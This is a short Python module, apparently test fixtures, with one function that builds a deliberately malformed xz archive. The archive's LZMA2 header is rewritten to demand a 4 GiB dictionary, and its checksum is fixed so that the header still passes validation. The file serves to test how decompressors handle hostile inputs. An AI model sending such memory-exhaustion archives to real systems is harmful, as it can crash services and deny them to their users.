"""Archives that attack whoever opens them."""

import lzma
import zlib


def hostile_xz() -> bytes:
    """Return a small xz file that asks for 4 GiB of memory."""
    content = bytearray(lzma.compress(b"x" * 1000))
    header = content[12 : 12 + (content[12] + 1) * 4]
    assert header[2:4] == b"\x21\x01"  # LZMA2, whose property is the size of the dictionary
    header[4] = 40  # 4 GiB
    header[-4:] = zlib.crc32(header[:-4]).to_bytes(4, "little")
    content[12 : 12 + len(header)] = header
    return bytes(content)
